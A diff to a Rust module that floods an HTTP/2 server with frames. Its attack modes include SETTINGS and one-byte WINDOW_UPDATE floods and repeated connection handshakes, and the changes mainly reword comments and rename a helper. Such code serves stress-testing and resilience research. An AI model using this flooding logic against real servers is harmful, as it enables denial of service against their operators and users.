@@ -1,4 +1,4 @@
-//! One attacker, which sends as fast as it can.
+//! A single HTTP/2 attacker that sends as fast as it can.
 
 use std::io::{self, Read, Write};
 use std::time::{Duration, Instant};
@@ -9,14 +9,14 @@ use serde_json::json;
 use crate::Error;
 use crate::frames::{
     CONTINUATION, DATA, END_HEADERS, END_STREAM, GET, HEADERS, PING, POST, RST_STREAM, SETTINGS,
-    WINDOW_UPDATE, frame, head, hello,
+    WINDOW_UPDATE, frame, head, preface,
 };
 use crate::tls::{Stream, Target};
 
 /// Frames that are sent in one write.
 const BATCH: u32 = 50;
 
-/// How long it waits if the server accepts data but sends nothing.
+/// How long to sleep when the socket is neither readable nor writable.
 const PAUSE: Duration = Duration::from_micros(200);
 
 #[derive(Debug, Clone, Copy, ValueEnum)]
@@ -35,12 +35,11 @@ pub(crate) enum Kind {
     Settings,
     /// Window updates of one byte each.
     WindowUpdate,
-    /// New connections with their handshakes and nothing more. Every attacker can do this, even if
-    /// the server closes its connections.
+    /// Only new connections and their handshakes. An attacker can do this even if the server closes
+    /// abusive connections.
     Connect,
 }
 
-/// Results.
 #[derive(Default)]
 struct Tally {
     connections: u64,
@@ -54,7 +53,7 @@ pub(crate) fn run(target: &Target, kind: Kind, time: Duration) -> Result<(), Err
         match target.connect() {
             Ok(stream) => {
                 tally.connections += 1;
-                // Its result doesn't matter: the next connection follows.
+                // However it ends, reconnect.
                 let _ended = attack(stream, kind, end, &mut tally.bytes);
             }
             Err(_) => tally.failed_connections += 1,
@@ -66,14 +65,14 @@ pub(crate) fn run(target: &Target, kind: Kind, time: Duration) -> Result<(), Err
     Ok(())
 }
 
-/// Writes until the server closes the connection or the time is over. Also reads the answers, so
-/// that the server can go on sending them.
+/// Writes until the server closes the connection or the time is up. Also reads, so that the server
+/// is never blocked from sending.
 fn attack(mut stream: Stream, kind: Kind, end: Instant, bytes: &mut u64) -> io::Result<()> {
     if let Kind::Connect = kind {
         return Ok(());
     }
     stream.sock.set_nonblocking(true)?;
-    stream.conn.writer().write_all(&hello())?;
+    stream.conn.writer().write_all(&preface())?;
     let (mut batch, mut sink) = (0, vec![0; 16 * 1024]);
     while Instant::now() < end {
         if !stream.conn.wants_write() {
@@ -96,7 +95,7 @@ fn attack(mut stream: Stream, kind: Kind, end: Instant, bytes: &mut u64) -> io::
     Ok(())
 }
 
-/// `None` if there is nothing to do now.
+/// Maps `WouldBlock` to `None`.
 fn would_block(result: io::Result<usize>) -> io::Result<Option<usize>> {
     match result {
         Ok(count) => Ok(Some(count)),
